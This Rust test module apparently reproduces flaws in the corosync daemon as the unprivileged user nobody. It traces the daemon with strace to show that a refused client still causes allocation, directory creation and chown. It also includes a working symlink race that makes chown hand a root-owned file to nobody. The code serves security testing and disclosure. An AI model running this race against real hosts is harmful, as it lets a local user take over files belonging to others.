//! The daemon's system calls while a client connects, traced by strace.

use std::fs;
use std::io::{BufRead as _, BufReader};
use std::os::unix::fs::{MetadataExt as _, symlink};
use std::os::unix::process::CommandExt as _;
use std::path::Path;
use std::process::{Command, Stdio};
use std::sync::Arc;
use std::sync::atomic::{AtomicBool, Ordering};
use std::time::{Duration, Instant};

use quorate_ipc::Service;
use quorate_proto::cmap;
use quorate_testkit::Process;
use quorate_testkit::hostile::raw_client::handshake;

use super::{Case, Held, LARGE, VICTIM, connect, stream};

pub(super) const CASES: [Case; 2] = [
    (
        "1_refused_client_allocates_resources",
        connect_unauthorized,
        |_, attacker| {
            let steps = ["memory", "directory", "chown", "answer", "removed"];
            assert_eq!(attacker.output[0], "answered -13");
            assert_eq!(attacker.output[1..], steps);
        },
    ),
    (
        "7_chown_follows_symlinks",
        replace_files_by_links,
        |_, attacker| {
            assert_eq!(attacker.output, ["root's", "nobody's"]);
        },
    ),
];

/// The user nobody, whose connections corosync refuses.
const NOBODY: u32 = 65534;
const TRACE: &str = "/run/trace";

/// Traces the daemon's system calls from here on.
fn trace(options: &[&str]) -> Process {
    let is_corosync =
        |path: &Path| fs::read_to_string(path.join("comm")).is_ok_and(|name| name == "corosync\n");
    let mut processes = fs::read_dir("/proc").expect("processes").flatten();
    let daemon = processes
        .find(|entry| is_corosync(&entry.path()))
        .expect("the daemon runs");
    let mut command = Command::new("strace");
    command.args(["-f", "-o", TRACE]).args(options);
    command.arg("-p").arg(daemon.file_name());
    let strace = command
        .stderr(Stdio::piped())
        .spawn()
        .expect("strace starts");
    let mut strace = Process::new(strace);
    let mut output = BufReader::new(strace.stderr.take().expect("it is piped")).lines();
    let attached = output.find(|line| line.as_ref().is_ok_and(|line| line.contains("attached")));
    attached.expect("it is attached").expect("text");
    // strace blocks if its output is not read.
    std::thread::spawn(move || output.count());
    strace
}

/// Starts one of the roles as the user nobody.
fn as_nobody(role: &str) -> Process {
    let program = std::env::current_exe().expect("a running program has a path");
    let mut command = Command::new(program);
    command.args([super::ATTACK, role]).uid(NOBODY).gid(NOBODY);
    Process::new(command.spawn().expect("nobody may run this"))
}

/// Programs that run as the user nobody.
pub(super) const ROLES: [(&str, fn()); 2] = [("ask", ask), ("ask and replace", ask_and_replace)];

fn connect_unauthorized() -> Held {
    let strace = trace(&["-e", "trace=mmap,mkdir,chown,sendto,rmdir"]);
    as_nobody("ask").wait().expect("it ends");
    let steps = [
        (format!("mmap(NULL, {}", LARGE >> 20 << 20), "memory"),
        ("mkdir(\"/dev/shm/qb-".into(), "directory"),
        ("chown(\"/dev/shm/qb-".into(), "chown"),
        (", 12328, MSG_NOSIGNAL".into(), "answer"),
        ("rmdir(\"/dev/shm/qb-".into(), "removed"),
    ];
    let trace = until(|| {
        let trace = fs::read_to_string(TRACE).expect("a trace");
        trace.contains("rmdir(").then_some(trace)
    });
    drop(strace);
    for line in trace.lines() {
        // A length is rounded up to pages.
        let line = line.replace(&(LARGE + 4096).to_string(), &LARGE.to_string());
        if let Some((_, step)) = steps.iter().find(|(text, _)| line.contains(text)) {
            println!("{step}");
        }
    }
    Box::new(())
}

fn ask() {
    let response = handshake(&mut stream(Service::VoteQuorum), LARGE);
    println!("answered {}", response.expect("an answer").header.error);
}

fn owner() -> &'static str {
    match fs::metadata(VICTIM).expect("it is there").uid() {
        NOBODY => "nobody's",
        0 => "root's",
        _ => "another's",
    }
}

/// strace delays chown, which widens the race between the chown of the directory and of the files.
fn replace_files_by_links() -> Held {
    fs::write(VICTIM, b"precious").expect("a file");
    let mut client = connect(Service::Cmap);
    client
        .ask(&cmap::Set::message(b"uidgid.uid.65534", 2, &[1]))
        .expect("an answer");
    let _strace = trace(&["-e", "trace=chown", "-e", "inject=chown:delay_enter=20000"]);
    println!("{}", owner());
    as_nobody("ask and replace").wait().expect("it ends");
    println!("{}", owner());
    Box::new(client)
}

fn ask_and_replace() {
    let stop = Arc::new(AtomicBool::new(false));
    let watcher = std::thread::spawn({
        let stop = Arc::clone(&stop);
        move || {
            while !stop.load(Ordering::Relaxed) {
                replace_all();
            }
        }
    });
    until(|| {
        handshake(&mut stream(Service::VoteQuorum), 8192);
        (owner() == "nobody's").then_some(())
    });
    stop.store(true, Ordering::Relaxed);
    watcher.join().expect("it ends");
}

fn until<T>(mut done: impl FnMut() -> Option<T>) -> T {
    let start = Instant::now();
    loop {
        if let Some(value) = done() {
            return value;
        }
        assert!(start.elapsed() < Duration::from_mins(1), "timed out");
        std::thread::sleep(Duration::from_millis(1));
    }
}

/// Replaces the connections' files by symlinks.
fn replace_all() {
    let directories = fs::read_dir("/dev/shm").expect("a directory").flatten();
    let files = directories.filter_map(|entry| fs::read_dir(entry.path()).ok());
    for file in files.flatten().flatten() {
        if fs::remove_file(file.path()).is_ok() {
            let _ = symlink(VICTIM, file.path());
        }
    }
}
